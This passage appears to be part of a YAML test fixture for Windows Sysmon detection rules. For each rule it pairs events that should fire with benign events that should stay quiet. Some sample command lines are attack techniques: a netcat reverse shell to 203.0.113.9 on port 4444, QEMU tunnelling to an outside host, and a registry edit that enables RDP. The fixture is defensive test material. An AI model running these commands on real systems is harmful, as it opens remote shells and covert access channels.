       Image: 'C:\Users\Public\chrome.exe', QueryName: relay-1.net.anydesk.com, QueryStatus: '0'}
  quiet:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 22, Computer: ws1.example,
       Image: 'C:\Program Files\Google\Chrome\Application\chrome.exe',
       QueryName: www.anydesk.com, QueryStatus: '0'}
- rule: Suspicious process connected to an RDP, SMB, WinRM, Kerberos or LDAP port
  fires:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 3, Computer: ws1.example,
       Image: 'C:\Users\Public\a.exe', Initiated: 'true', DestinationIp: '10.1.1.1',
       DestinationPort: 445}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 3, Computer: ws1.example,
       Image: 'C:\Users\Public\Microsoft\a.exe', Initiated: 'true', DestinationIp: '10.1.1.1',
       DestinationPort: 445}
  quiet:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 3, Computer: ws1.example,
       Image: 'C:\Windows\System32\mstsc.exe', Initiated: 'true', DestinationIp: '10.1.1.1',
       DestinationPort: 3389}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 3, Computer: ws1.example,
       Image: 'C:\Users\ann\AppData\Local\Temp\setup.exe', Initiated: 'true',
       DestinationIp: '10.1.1.1', DestinationPort: 389}
- rule: RPC or LDAP connection from a temporary or data directory
  fires:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 3, Computer: ws1.example,
       Image: 'C:\Users\ann\AppData\Local\Temp\setup.exe', Initiated: 'true',
       DestinationIp: '10.1.1.1', DestinationPort: 135}
  quiet:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 3, Computer: ws1.example,
       Image: 'C:\Windows\System32\lsass.exe', Initiated: 'true', DestinationIp: '10.1.1.1',
       DestinationPort: 389}
- rule: Connection to a common C2 port or abused web service
  fires:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 3, Computer: ws1.example,
       Image: 'C:\Windows\System32\rundll32.exe', Initiated: 'true',
       DestinationIp: '203.0.113.9', DestinationPort: 4444}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 3, Computer: ws1.example,
       Image: 'C:\Users\Public\Discord\a.exe', Initiated: 'true', DestinationIp: '203.0.113.9',
       DestinationPort: 4444}
  quiet:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 3, Computer: ws1.example,
       Image: 'C:\Program Files\Google\Chrome\Application\chrome.exe', Initiated: 'true',
       DestinationIp: '203.0.113.9', DestinationPort: 443, DestinationHostname: discord.com}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 3, Computer: ws1.example,
       Image: 'C:\Windows\System32\WindowsPowerShell\v1.0\powershell.exe', Initiated: 'true',
       DestinationIp: '10.1.1.1', DestinationPort: 8531}
- rule: Tor or I2P executed
  fires:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Users\ann\Desktop\Tor Browser\Browser\firefox.exe',
       ParentImage: 'C:\Windows\explorer.exe', CommandLine: firefox.exe}
  quiet:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Program Files\Mozilla Firefox\firefox.exe',
       ParentImage: 'C:\Windows\explorer.exe', CommandLine: firefox.exe}
- rule: RDP enabled from the command line
  fires:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\reg.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: 'reg add "HKLM\SYSTEM\CurrentControlSet\Control\Terminal Server" /v
         fDenyTSConnections /t REG_DWORD /d 0 /f'}
  quiet:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\reg.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: 'reg query "HKLM\SYSTEM\CurrentControlSet\Control\Terminal Server"'}
- rule: 'Possible reverse shell: netcat executed on Windows'
  fires:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\a\nc.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: nc.exe 203.0.113.9 4444 -e cmd.exe}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Program Files 2\nc.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: 'nc.exe 203.0.113.9 4444 -e cmd.exe'}
  quiet:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\telnet.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: telnet srv1}
- rule: Risky Windows feature enabled (Telnet, SMBv1, PowerShell Web Access)
  fires:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\WindowsPowerShell\v1.0\powershell.exe',
       ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: powershell Enable-WindowsOptionalFeature -Online -FeatureName TelnetClient}
  quiet:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\WindowsPowerShell\v1.0\powershell.exe',
       ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: powershell Get-WindowsOptionalFeature -Online}
- rule: OpenSSH server spawned a shell on Windows
  fires:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\cmd.exe', ParentImage: 'C:\Windows\System32\OpenSSH\sshd.exe',
       CommandLine: 'c:\windows\system32\cmd.exe'}
  quiet:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\OpenSSH\sshd.exe',
       ParentImage: 'C:\Windows\System32\OpenSSH\sshd.exe', CommandLine: sshd.exe -y}
- rule: Headless virtual machine started
  fires:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\a\qemu-system-x86_64.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: 'qemu-system-x86_64.exe -m 1M -netdev user,id=lan,restrict=off -netdev
         socket,id=sock,connect=203.0.113.9:443 -nographic'}
  quiet:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Program Files\Oracle\VirtualBox\VirtualBox.exe',
       ParentImage: 'C:\Windows\explorer.exe', CommandLine: VirtualBox.exe}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Program Files\Oracle\VirtualBox\VBoxManage.exe',
       ParentImage: 'C:\Windows\System32\cmd.exe', CommandLine: 'VBoxManage list vms'}
- rule: QEMU used as a network tunnel
  fires:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Tools\qemu-system-i386.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: 'qemu-system-i386 -m 1M -netdev socket,id=s,connect=203.0.113.9:443 -nographic'}
  quiet:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Tools\qemu-system-i386.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: 'qemu-system-i386 -netdev socket,id=s,connect=127.0.0.1:1234'}
- rule: OpenSSH server installed or started on Windows
  fires:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\WindowsPowerShell\v1.0\powershell.exe',
       ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: 'powershell Add-WindowsCapability -Online -Name OpenSSH.Server~~~~0.0.1.0'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\net.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: net start sshd}
  quiet:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\net.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: net start spooler}
- rule: Hyper-V, Windows Sandbox or WSL enabled
  fires:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\Dism.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: 'dism /online /enable-feature /featurename:Microsoft-Windows-Subsystem-Linux'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\wsl.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: wsl --install -d kali-linux}
  quiet:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\wsl.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: wsl --status}
- rule: RDP client started from a shell
  fires:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\mstsc.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: 'mstsc.exe /v:srv1'}
  quiet:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\mstsc.exe', ParentImage: 'C:\Windows\explorer.exe',
       CommandLine: 'mstsc.exe /v:srv1'}
